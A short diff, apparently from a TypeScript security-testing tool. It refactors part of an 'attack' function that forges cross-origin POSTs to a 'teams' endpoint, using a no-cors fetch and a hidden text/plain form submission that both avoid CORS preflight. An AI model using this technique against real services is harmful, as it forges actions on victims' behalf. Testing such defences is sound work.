@@ -48,7 +48,8 @@ async function attack({ origin, teams, prefix, exec, accessKey }: Plan): Promise
     // These two need no preflight, so the browser sends them. The page cannot see their outcome.
     simple: () => send(teams, { method: 'POST', mode: 'no-cors', body: new Blob([team('simple')]) }),
     form: async () => {
-      const [form, frame] = [document.querySelector('form')!, document.querySelector('iframe')!];
+      const form = document.querySelector('form')!;
+      const frame = document.querySelector('iframe')!;
       Object.assign(form, { action: teams, method: 'post', enctype: 'text/plain' }).submit();
       await loaded(frame);
       return false;
